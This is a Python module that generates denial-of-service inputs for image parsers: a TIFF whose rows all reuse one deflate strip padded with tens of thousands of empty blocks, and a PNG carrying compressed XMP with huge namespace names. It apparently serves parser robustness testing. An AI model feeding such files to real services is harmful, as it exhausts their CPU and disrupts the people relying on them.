"""Builds small files that take a careless parser minutes to read."""

import struct
import zlib

TIFF_LONG = 4
# Four empty deflate blocks with fixed Huffman codes, of ten bits each (RFC 1951, section 3.2.6).
EMPTY_BLOCKS = sum(0b010 << shift for shift in range(0, 40, 10)).to_bytes(5, "little")


def tiff_with_shared_strips(side, blocks=40_000):
    """Returns a square black TIFF. Each row is a strip, and inflating one takes `blocks` empty blocks."""
    deflated = zlib.compress(bytes(side // 8))
    zlib_header_bytes = 2
    strip = deflated[:zlib_header_bytes] + EMPTY_BLOCKS * (blocks // 4) + deflated[zlib_header_bytes:]
    strip_at = 8
    offsets = struct.pack("<I", strip_at) * side
    lengths = struct.pack("<I", len(strip)) * side
    offsets_at = strip_at + len(strip)
    lengths_at = offsets_at + len(offsets)
    fields = {
        256: (1, side),  # ImageWidth
        257: (1, side),  # ImageLength
        258: (1, 1),  # BitsPerSample
        259: (1, 8),  # Compression: deflate
        262: (1, 1),  # PhotometricInterpretation: zero is black
        273: (side, offsets_at),  # StripOffsets
        278: (1, 1),  # RowsPerStrip
        279: (side, lengths_at),  # StripByteCounts
    }
    entries = b"".join(struct.pack("<HHII", tag, TIFF_LONG, *field) for tag, field in fields.items())
    directory = struct.pack("<H", len(fields)) + entries + bytes(4)
    return b"II*\0" + struct.pack("<I", lengths_at + len(lengths)) + strip + offsets + lengths + directory


def with_long_namespaces(png, xml_bytes=6_000_000):
    """Adds compressed XMP to `png`. Checking its attributes for duplicates compares very long namespace names."""
    prefixes = "abcdefghijklmnop"
    stem = "n" * (xml_bytes // 2 // len(prefixes))
    namespaces = " ".join(f'xmlns:{prefix}="{stem}{prefix}"' for prefix in prefixes)
    item = "<item " + " ".join(f'{prefix}:same=""' for prefix in prefixes) + "/>"
    xml = f"<root {namespaces}>{item * (xml_bytes // 2 // len(item))}</root>"
    data = b"XML:com.adobe.xmp\0\0" + zlib.compress(xml.encode())
    chunk = struct.pack(">I", len(data)) + b"zTXt" + data + struct.pack(">I", zlib.crc32(b"zTXt" + data))
    header_end = 33
    return png[:header_end] + chunk + png[header_end:]
